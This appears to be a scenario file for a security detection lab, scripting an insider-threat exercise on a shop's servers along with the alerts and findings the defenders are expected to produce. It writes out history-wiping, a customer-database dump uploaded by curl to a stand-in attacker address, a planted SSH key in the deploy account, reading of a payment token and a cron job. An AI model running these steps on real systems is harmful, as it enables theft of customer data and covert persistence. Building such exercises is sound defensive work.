# Ben, with his own key from the usual laptop, sends the customers home, hides a second key in the deploy account, and leaves a job for a later day.
# After reports of admins who are about to leave. The job is inert. The alert is that of the scene `innocent`.
HIS=203.0.113.190
server $HIS
new_key stranger deploy@shop
at_desk() { login desk TERM=dumb ssh -tt -b "$LAPTOP" "ben@$1"; }

entry db-1 ben "$LAPTOP"
reached db-1 app-1
exposed /etc/shop/app.env

step db-1 ben yes "$LAPTOP\b" "logs in from the laptop"
session db-1 "\bben\b|$HIS"
at_desk db-1
typed 'unset HISTFILE'
step db-1 ben yes 'sqlite3' "exports the customers"
typed "sudo sqlite3 -csv /var/lib/shop/shop.db 'select * from customers' | gzip >/dev/shm/.c"
step db-1 ben no "$HIS" "sends them to $HIS, and deletes the copy"
typed "curl -s -H Expect: -T /dev/shm/.c http://$HIS:8080/c; shred -u /dev/shm/.c"
alert db-1 "Large upload from a database server to the internet"
logout
step app-1 ben yes "$LAPTOP\b" "logs in on app-1 from the laptop"
session app-1 "\bben\b|$HIS|tidy"
at_desk app-1
typed 'unset HISTFILE'
step app-1 ben yes 'bash|sudo -i|root shell' "opens a root shell"
typed 'sudo -i'
typed 'unset HISTFILE'
step app-1 root yes authorized_keys "adds a key to the deploy account, under the name of the real one"
typed "echo '$(cat "$LAB/keys/stranger.pub")' >>/home/deploy/.ssh/authorized_keys"
typed exit
logout
step app-1 deploy yes "$HIS" "logs in with it from $HIS"
login by_key $HIS stranger deploy app-1 -tt
typed 'unset HISTFILE'
step app-1 deploy yes 'app\.env' "reads the payment token"
typed 'sudo cat /etc/shop/app.env'
step app-1 deploy yes 'cron\.d/tidy' "leaves a job for the first of June"
typed "echo '0 3 1 6 * root echo inert stand-in for a deletion' | sudo tee /etc/cron.d/tidy"
logout

# The laptop's address is that of all admins. Ben's own key is the intruder's credential.
their_addresses $HIS
stolen_key ben ben "${HOSTS[@]}"
planted_key stranger deploy app-1 /home/deploy/.ssh/authorized_keys
way app-1 file /etc/cron.d/tidy or line /etc/cron.d/tidy 'stand-in for a deletion'
way app-1 manual "the payment token in /etc/shop/app.env"
